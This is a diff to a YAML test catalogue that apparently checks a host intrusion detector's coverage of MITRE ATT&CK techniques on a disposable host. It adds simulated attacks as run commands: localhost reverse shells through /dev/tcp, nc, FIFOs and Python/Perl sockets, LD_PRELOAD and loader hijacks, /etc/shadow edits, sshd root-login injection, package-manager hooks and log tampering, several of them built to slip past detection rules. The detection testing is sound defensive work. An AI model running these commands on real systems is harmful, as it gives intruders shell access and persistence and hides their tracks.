@@ -3,7 +3,7 @@
 # variant on a disposable host, and docs/reference/host-detection-coverage.md lists them. Never run these scripts on another host.
 # Every implant is a copy of sleep or does not exist, every library is empty, and the only peer is a silent socket on that host.
 functions: |
-  state=/var/lib/custodes/detection logs=/var/log/security config=/etc/custodes/detect.json
+  state=/var/lib/custodes/detection logs=/var/log/security config=/etc/custodes/detect.json loader=$(echo /lib*/ld-linux*.so.?)
   scan() { CUSTODES_CONFIG_COPY=$state/config.json custodes detect --run --json --config $config; }
   address() { hostname -i | grep -oE '[0-9]+(\.[0-9]+){3}'; }
   put() { mkdir -p "${f%/*}"; printf '%s\n' "$@" >> "$f"; }
@@ -66,6 +66,27 @@ techniques:
     - variant: A shell, a FIFO and `curl telnet://`
       rule: process.reverse_shell
       run: mkfifo /tmp/c; curl -sN telnet://127.0.0.1:9001 < /tmp/c | sh > /tmp/c &
+    - variant: A shell that the dynamic loader starts on a socket
+      rule: process.reverse_shell
+      run: $loader /bin/bash -i >& /dev/tcp/127.0.0.1/9001 0>&1 &
+    - variant: "`script` on a socket"
+      rule: process.reverse_shell
+      run: /usr/bin/script -qc /bin/sh /dev/null >& /dev/tcp/127.0.0.1/9001 0>&1 &
+    - variant: A shell, two FIFOs and `nc`
+      rule: process.reverse_shell
+      run: mkfifo /opt/f /opt/g; sh -i < /opt/f &> /opt/g & busybox nc 127.0.0.1 9001 > /opt/f < /opt/g &
+    - variant: A shell with arguments between two `cat` processes and `nc`
+      rule: process.reverse_shell
+      run: mkfifo /opt/p; cat /opt/p | sh -s x | cat | busybox nc 127.0.0.1 9001 > /opt/p &
+    - variant: A shell between two `cat` processes on a socket
+      rule: process.reverse_shell
+      run: exec 3<> /dev/tcp/127.0.0.1/9001; cat <&3 | sh 3>&- | cat >&3 &
+    - variant: A second reverse shell with the same command as the first
+      rule: process.reverse_shell
+      scan: second
+      run: bash -i >& /dev/tcp/127.0.0.1/9001 0>&1 &
+    - variant: A renamed copy of `socat` or `nc` in an ordinary place, which keeps the socket from the shell
+      out_of_scope: It looks like any other program that has a connection and starts a shell, such as a CI agent.
     - variant: A command that ends between two scans and changes no scanned file
       out_of_scope: The scan runs every five minutes. Use auditd to record every command.
   T1059 Command and Scripting Interpreter:
@@ -78,6 +99,9 @@ techniques:
     - variant: Python code that passes data from a socket to `subprocess`
       rule: process.reverse_shell
       run: as ops python3 -c 'import socket,subprocess;s=socket.create_connection(("127.0.0.1",9001));subprocess.run(s.recv(99))' &
+    - variant: The same code without a space after `-c`
+      rule: process.reverse_shell
+      run: python3 '-cimport socket,subprocess;s=socket.create_connection(("127.0.0.1",9001));subprocess.run(s.recv(99))' &
     - variant: Perl code that passes data from a socket to `system`
       rule: process.reverse_shell
       run: perl -MIO::Socket::INET -e '$c=IO::Socket::INET->new("127.0.0.1:9001");system $_ while <$c>' &
@@ -90,11 +114,14 @@ techniques:
     - variant: A hidden script in `/tmp`, started with a relative path
       rule: process.temporary_script
       run: mkdir /tmp/.x; cd /tmp/.x; echo 'sleep 900; exit' > run; sh ./run &
+    - variant: A script in `/dev/shm` with a space in its name, after an option with a value
+      rule: process.temporary_script
+      run: echo 'sleep 900; exit' > '/dev/shm/a b'; bash -o posix '/dev/shm/a b' &
     - variant: A script in `/tmp` during its first hour
       rule: process.temporary_script
       severity: low
       run: echo 'sleep 900; exit' > /tmp/setup.sh; bash /tmp/setup.sh &
-    - variant: An implant in a script file in an ordinary place, which uses HTTPS
+    - variant: An implant in a script file in an ordinary place, or in code that the interpreter reads from a pipe
       out_of_scope: It looks like any other application. The scan has no malware signatures.
   T1505.003 Web Shell:
     - variant: A shell as a child of nginx (simulated server)
@@ -109,6 +136,9 @@ techniques:
     - variant: A shell as a child of PostgreSQL (simulated server)
       rule: process.server_shell
       run: server /usr/lib/postgresql/15/bin/postgres bash -c 'sleep 900; exit'
+    - variant: A script whose path only starts like that of a packaged CGI program (simulated server)
+      rule: process.server_shell
+      run: echo 'sleep 900; exit' > /opt/x.sh; server /usr/sbin/lighttpd sh /usr/../opt/x.sh
     - variant: A web shell file that runs no command during the scan
       out_of_scope: Each deployment changes the web root, and the scan has no malware signatures.
   T1496 Resource Hijacking:
@@ -181,6 +211,11 @@ techniques:
   T1564.001 Hidden Files and Directories:
     - {variant: A program in a hidden directory of a home, rule: process.unusual_executable, run: start /home/ops/.config/.sys/agent}
     - {variant: A program in a hidden directory in `/usr`, rule: process.unusual_executable, run: start /usr/share/.../agent}
+    - variant: A program in `/tmp` that the dynamic loader starts by a relative path
+      rule: process.temporary_executable
+      run: copy /tmp/loaded; cd /tmp; $loader ./loaded 900 &
+    - variant: A program that a user mounts over a system path in their own namespace
+      out_of_scope: Every rootless container and sandbox does this. The other process rules still apply.
     - variant: A program in the directory of a developer's tool, such as `~/.cargo`
       out_of_scope: Developers install programs there every day. The other process rules still apply.
   T1036.004 Masquerade Task or Service:
@@ -224,6 +259,19 @@ techniques:
       run: library /usr/lib/libsys.so; LD_PRELOAD=libsys.so sleep 900 &
     - {variant: "`LD_AUDIT`", rule: process.library_hijack, run: library /opt/l/audit.so; LD_AUDIT=/opt/l/audit.so sleep 900 &}
     - {variant: "`LD_LIBRARY_PATH` with a temporary directory", rule: process.library_hijack, run: "LD_LIBRARY_PATH=/usr/lib:/dev/shm/l sleep 900 &"}
+    - variant: "`LD_LIBRARY_PATH` with the working directory, which is temporary"
+      rule: process.library_hijack
+      run: cd /var/tmp; LD_LIBRARY_PATH=. sleep 900 &
+    - variant: "`LD_PRELOAD` with the name of a packaged library, which `LD_LIBRARY_PATH` redirects"
+      rule: process.library_hijack
+      run: library /opt/m/libz.so.1; LD_LIBRARY_PATH=/opt/m LD_PRELOAD=libz.so.1 sleep 900 &
+    - variant: "`LD_PRELOAD` with a path through `/proc/self`"
+      rule: process.library_hijack
+      run: z=$(echo /usr/lib/*/libz.so.1); library /opt/q$z; cd /opt/q; LD_PRELOAD=/usr/../proc/self/cwd$z sleep 900 &
+    - variant: "`LD_PRELOAD` with thousands of entries"
+      rule: process.library_hijack
+      run: LD_PRELOAD=$(seq -s ' ' 9000) sleep 900 2> /dev/null &
+    - {variant: "`ld.so --preload`", rule: process.library_hijack, run: library /opt/l/p.so; $loader --preload /opt/l/p.so /bin/sleep 900 &}
     - {variant: "`/etc/ld.so.preload`", rule: persistence.ld_preload, subject: /etc/ld.so.preload, scan: second, run: put /opt/lab/empty.so}
     - {variant: A directory in `ld.so.conf.d`, rule: persistence.library, subject: /etc/ld.so.conf.d/00-x.conf, run: put /var/tmp/lib}
   T1556 Modify Authentication Process:
@@ -243,6 +291,7 @@ techniques:
       subject: /usr/sbin/chroot
       run: cp -p $f /opt/original; printf X | dd of=$f bs=1 seek=9 conv=notrunc; touch -r /opt/original $f
     - {variant: A modified file of a package in any other place, rule: file.modified, subject: /usr/lib/python3.11/this.py, scan: sweep, run: put pass}
+    - {variant: A link that takes the place of `sudo` in `PATH`, rule: file.unpackaged, subject: /usr/local/bin/sudo, run: ln -s /opt/implant $f}
     - variant: A modified program together with a forged package database
       out_of_scope: Root can rewrite the checksums. Compare the files with the repository from another host.
   T1136.001 Local Account:
@@ -253,15 +302,28 @@ techniques:
     - {variant: A shell for a system account, rule: account.changed, subject: games, run: usermod -s /bin/bash games}
     - {variant: A password for a system account, rule: account.changed, subject: backup, run: usermod -p '$6$salt$invalid' backup}
     - {variant: An empty password, rule: account.changed, subject: guest, prepare: useradd guest, run: passwd -d guest}
+    - {variant: A shell that is only named `nologin`, rule: account.changed, subject: proxy, run: usermod -s /opt/nologin proxy}
+    - variant: A malformed line in `/etc/shadow` that hides a new password
+      rule: account.changed
+      subject: irc
+      scan: second
+      run: sed -i -e 's/^irc:[^:]*/irc:invalid/; 1i irc:*' /etc/shadow
+    - {variant: A world-writable `/etc/gshadow`, rule: account.changed, subject: /etc/gshadow has, scan: second, run: chmod 666 /etc/gshadow}
   T1098.007 Additional Local or Domain Groups:
     - {variant: A new member of `sudo`, rule: account.group, subject: sudo, run: usermod -aG sudo www-data}
     - {variant: A new member of `docker`, rule: account.group, subject: docker, prepare: groupadd docker, run: usermod -aG docker ops}
     - {variant: A new member of `lxd`, rule: account.group, subject: lxd, prepare: groupadd lxd, run: usermod -aG lxd ops}
     - {variant: A new group `wheel` with a member, rule: account.group, subject: wheel, run: groupadd -U ops wheel}
     - {variant: "`disk` as the primary group", rule: account.group, subject: disk, run: usermod -g disk news}
+    - {variant: A member in `/etc/gshadow` only, rule: account.group, subject: ops in sudo, scan: sweep, run: "sed -i '/^sudo:/s/$/,ops/' /etc/gshadow"}
   T1098.004 SSH Authorized Keys:
     - {variant: A key for root, rule: persistence.authorized_keys, subject: /root/.ssh/authorized_keys, run: put 'ssh-ed25519 AAAA x'}
     - {variant: A key for a service, rule: persistence.authorized_keys, subject: /var/www/.ssh/authorized_keys2, run: put 'ssh-ed25519 AAAA x'}
+    - {variant: A key for a domain user, rule: persistence.authorized_keys, subject: /home/example.com/eve/.ssh/authorized_keys, run: put 'ssh-ed25519 AAAA x'}
+    - variant: A setting of sshd after a comment that ends with a backslash
+      rule: persistence.authorized_keys
+      subject: /etc/ssh/sshd_config.d/comment.conf
+      run: put '# Comment \' 'PermitRootLogin yes'
     - variant: "`AuthorizedKeysCommand` in a file that sshd includes from another directory"
       rule: persistence.authorized_keys
       subject: /opt/ssh/site.conf
@@ -328,6 +390,7 @@ techniques:
     - {variant: A rule with `RUN`, rule: persistence.hook, subject: /etc/udev/rules.d/99-x.rules, run: "put 'ACTION==\"add\", RUN+=\"/opt/implant\"'"}
   T1546.016 Installer Packages:
     - {variant: An apt hook, rule: persistence.hook, subject: /etc/apt/apt.conf.d/99x, run: "put 'APT::Update::Pre-Invoke {\"/opt/implant\";};'"}
+    - {variant: An APT hook with quotes in its name, rule: persistence.hook, subject: /etc/apt/apt.conf.d/98x, run: 'put ''DPkg::Pre-In""voke {"true";};'''}
     - {variant: A dpkg hook, rule: persistence.hook, subject: /etc/dpkg/dpkg.cfg.d/x, run: put post-invoke=/opt/implant}
     - {variant: A dnf action, rule: persistence.hook, subject: /etc/dnf/plugins/post-transaction-actions.d/x.action, run: "put '*:in:/opt/implant'"}
     - variant: A malicious package that root installs
@@ -368,6 +431,7 @@ techniques:
     - {variant: A truncated `wtmp`, rule: log.tampered, subject: /var/log/wtmp, prepare: head -c 3840 /dev/zero >> $f, run: ": > $f"}
     - {variant: A deleted `btmp`, rule: log.tampered, subject: /var/log/btmp, prepare: head -c 3840 /dev/zero >> $f, run: rm $f}
     - {variant: An `auth.log` that is replaced by a filtered copy, rule: log.tampered, subject: /var/log/auth.log, prepare: seq 99 > $f, run: sed -i /7/d $f}
+    - {variant: An edit of `syslog` that keeps its size, rule: log.tampered, subject: /var/log/syslog, prepare: seq 999 > $f, run: sed -i 7s/7/8/ $f}
     - {variant: A link from `secure` to `/dev/null`, rule: log.tampered, subject: /var/log/secure, prepare: seq 99 > $f, run: ln -sf /dev/null $f}
     - {variant: A truncated `audit.log`, rule: log.tampered, subject: /var/log/audit/audit.log, prepare: put one two, run: ": > $f"}
     - {variant: A deleted journal, rule: log.tampered, subject: /var/log/journal, prepare: journalctl --flush, run: rm $f/*/*.journal}
@@ -404,5 +468,9 @@ techniques:
     - {variant: The state directory is read-only, rule: state.unwritable, subject: /, scan: own, run: mount --bind -o ro $state $state}
     - {variant: The state is replaced by a FIFO, rule: state.damaged, subject: state.json, scan: own, run: rm $state/$f; mkfifo $state/$f}
     - {variant: The configuration is replaced by a FIFO, rule: config.invalid, subject: configuration, scan: own, run: rm $config; mkfifo $config}
+    - variant: "`/etc/machine-id` is a FIFO, while a program runs in `/tmp`"
+      rule: process.temporary_executable
+      scan: sweep
+      run: umount -q /etc/machine-id || true; rm /etc/machine-id; mkfifo /etc/machine-id; start /tmp/unseen
     - variant: Root stops the timer or replaces the agent
       out_of_scope: Only a check outside the host can detect this reliably. The alert `HostDetectionSilent` and a rollout with `--check` do.
